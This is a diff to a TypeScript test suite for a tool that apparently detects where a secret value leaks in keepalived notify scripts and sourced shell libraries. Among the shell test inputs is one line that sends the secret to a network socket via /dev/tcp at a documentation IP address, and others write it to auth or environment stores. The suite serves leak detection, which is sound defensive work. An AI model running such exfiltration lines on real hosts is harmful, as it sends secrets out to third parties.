@@ -6,11 +6,12 @@ import { collectFiles } from './node-in-memory.ts';
 async function listUncertainPlaces(
   script: string,
   line = 'notify_master /opt/up',
+  otherFiles = {},
 ): Promise<string[] | undefined> {
   const node = await collectFiles(
     'lb1',
     `${line.startsWith('notify') ? '' : `${line}\n`}${renderVrrpInstance({ lines: line.startsWith('notify') ? [line] : [] })}`,
-    { '/opt/up': script },
+    { '/opt/up': script, ...otherFiles },
   );
   const masked = maskCollectedNodes(new Map([['lb1', node]]), () => '').get('lb1')?.value;
   return masked?.uncertainFiles?.map(({ path, lines }) => `${path.replace(/.*\//, '')}:${lines ?? 'all'}`);
@@ -30,15 +31,25 @@ it.each([
   ['echo tulip | cloud\n', '1'],
   ['cloud <<END\ntulip\nEND\n', '1'],
   ['W=tulip\n', '1'],
-  ['W=tulip\ncloud "$W"\n', '2'],
-  ['W=tulip\nexport W\nlogger "$W"\ncloud\n', '2'],
-  ['W="cloud me tulip"\n$W\n', '2'],
+  ['#!/bin/sh\nW=tulip\ncloud "$W"\n', '3'],
+  ['#!/bin/sh\nW=tulip\nexport W\nlogger "$W"\ncloud\n', '3'],
+  ['#!/bin/sh\nW="cloud me tulip"\n$W\n', '3'],
   ['echo tulip >/etc/cloud\n', '1'],
+  ['#!/bin/sh\necho tulip >/run/state.auth\n', '2'],
+  ['#!/bin/bash\necho tulip >/dev/tcp/192.0.2.9/23\n', '2'],
+  ['#!/bin/sh\necho tulip >&3\n', '2'],
+  ['#!/bin/sh\nsystemctl set-environment W=tulip\n', '2'],
+  ['#!/bin/sh\nip xfrm state add enc aes tulip\n', '2'],
   ['# The password is tulip.\n', '1'],
   ['# cloud -x tulip\n', '1'],
   ['# root, Tulip#42\n', '1'],
 ])('names the script %j', async (script, lines) => {
   expect(await listUncertainPlaces(script)).toEqual([`up:${lines}`]);
+});
+
+it.each(['W=${W:-tulip}', 'word() { echo tulip; }'])('names a sourced file with %s', async (line) => {
+  const library = { '/opt/lib': `#!/bin/sh\n${line}\n` };
+  expect(await listUncertainPlaces('#!/bin/sh\n. /opt/lib\n', undefined, library)).toEqual(['lib:2']);
 });
 
 it.each([
